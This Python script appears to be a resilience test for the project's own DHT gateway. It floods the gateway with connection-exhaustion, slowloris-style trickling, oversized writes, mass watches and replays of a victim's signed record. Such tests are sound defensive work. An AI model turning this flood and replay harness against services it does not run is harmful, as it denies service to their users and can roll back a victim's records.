"""Floods a gateway until standard input ends: `flood.py HOST:PORT KEY ATTACK...`.

KEY is the key of the victim's signed record. Prints the counts of the responses as a line of JSON, once the flood
is under way, and again at its end.
"""

import asyncio
import json
import os
import random
import resource
import sys
from collections import Counter
from contextlib import closing
from dataclasses import dataclass

from nkad import wire
from nkad.records import MAX_VALUE, Immutable
from nkad.wire import Entry, RecordKind

# The connections of each attack. A subnet may have 32 requests, 64 waiting watches, and 512 of the listener's 2,048
# connections. The listener's backlog has up to 4,096 more.
CONNECTIONS = {
    "reads": 40,
    "writes": 40,
    "replays": 40,
    "watches": 100,
    "waits": 80,
    "trickling": 200,
    "only_trickling": 500,
    "idle": 2500,
    "pings": 6000,
}

# Seconds between the requests of a connection. The attacker shares the processor with its victims.
PAUSE = 0.1

WARM_UP_SECONDS = 2


@dataclass(frozen=True)
class KeyWatch(wire.Watch):
    """WATCH for a gateway, whose extension 1 has the rest of each key."""

    extensions: dict[int, bytes]


class Connection:
    """A connection of the attacker. Each attack is a method, which is called again and again."""

    # What all connections have seen: HTTP statuses, and versions of the victim's record.
    responses: Counter[str] = Counter()
    versions: list[wire.WireRecord] = []

    def __init__(self, reader: asyncio.StreamReader, writer: asyncio.StreamWriter, victim: bytes) -> None:
        self.reader = reader
        self.writer = writer
        self.victim = victim

    async def reads(self) -> None:
        await self._exchange(wire.FindValue(os.urandom(32), random.choice(list(RecordKind))))

    async def writes(self) -> None:
        sizes = random.choice([[MAX_VALUE], [100] * wire.MAX_RECORDS, *[[1000]] * 18])
        await self._exchange(wire.Store([Entry(Immutable(os.urandom(size)).on_wire(3600)) for size in sizes]))

    async def replays(self) -> None:
        """Stores the oldest or the newest version of the victim's record, and sometimes looks for a newer version."""
        if self.versions and random.random() < 0.9:
            await self._exchange(wire.Store([Entry(self.versions[random.choice([0, -1])])]))
        elif answer := await self._exchange(wire.FindValue(self.victim, RecordKind.SIGNED)):
            self.versions.extend(answer.found)

    async def watches(self) -> None:
        await self._watch([os.urandom(32) for _ in range(random.choice([1, 16, 128]))])

    async def waits(self) -> None:
        await self._watch([bytes(32)])

    async def pings(self) -> None:
        await self._exchange(wire.Ping())

    async def idle(self) -> None:
        await self._receive()

    async def trickling(self) -> None:
        """Announces the largest frame, and sends a byte each second."""
        self._send_head(wire.MAX_FRAME)
        response = asyncio.create_task(self._receive())
        while not response.done():
            self.writer.write(b"\0")
            await asyncio.wait([response], timeout=1)
        await response

    # Takes nearly all connections of the subnet, so no other attack fits beside it.
    only_trickling = trickling

    async def _watch(self, keys: list[bytes]) -> None:
        """Gets a cursor, and then waits for changes."""
        filters = [(RecordKind.SIGNED, key[:8]) for key in keys]
        extensions = {1: b"".join(key[8:] for key in keys)}
        if answer := await self._exchange(KeyWatch(None, filters, extensions)):
            await self._exchange(KeyWatch(answer.cursor, filters, extensions))

    async def _exchange(self, request: wire.Request) -> wire.Answer | None:
        frame = wire.encode(request)
        self._send_head(len(frame))
        self.writer.write(frame)
        return await self._receive()

    def _send_head(self, length: int) -> None:
        host, _ = self.writer.get_extra_info("peername")
        self.writer.write(f"POST /dht HTTP/1.1\r\nHost: {host}\r\nContent-Length: {length}\r\n\r\n".encode())

    async def _receive(self) -> wire.Answer | None:
        """The frame of the next response, or None for an HTTP error."""
        words = (await self.reader.readuntil(b"\r\n\r\n")).decode().lower().split()
        body = await self.reader.readexactly(int(words[words.index("content-length:") + 1]))
        status = words[1]
        self.responses[status] += 1
        return wire.decode_answer(body) if status == "200" else None


async def repeat(attack: str, gateway: str, victim: bytes) -> None:
    """Repeats an attack, and connects again whenever the gateway closes the connection."""
    while True:
        try:
            reader, writer = await asyncio.open_connection(*gateway.split(":"))
            with closing(writer):
                step = getattr(Connection(reader, writer, victim), attack)
                while True:
                    await step()
                    await asyncio.sleep(PAUSE)
        except (OSError, asyncio.IncompleteReadError):
            Connection.responses["closed"] += 1
            await asyncio.sleep(PAUSE)


async def main(gateway: str, victim: str, *attacks: str) -> None:
    _, most_files = resource.getrlimit(resource.RLIMIT_NOFILE)
    resource.setrlimit(resource.RLIMIT_NOFILE, (most_files, most_files))

    async with asyncio.TaskGroup() as group:
        tasks = [
            group.create_task(repeat(attack, gateway, bytes.fromhex(victim)))
            for attack in attacks
            for _ in range(CONNECTIONS[attack])
        ]
        await asyncio.sleep(WARM_UP_SECONDS)
        print(json.dumps(Connection.responses), flush=True)

        await asyncio.to_thread(sys.stdin.read)
        print(json.dumps(Connection.responses), flush=True)
        for task in tasks:
            task.cancel()


if __name__ == "__main__":
    asyncio.run(main(*sys.argv[1:]))
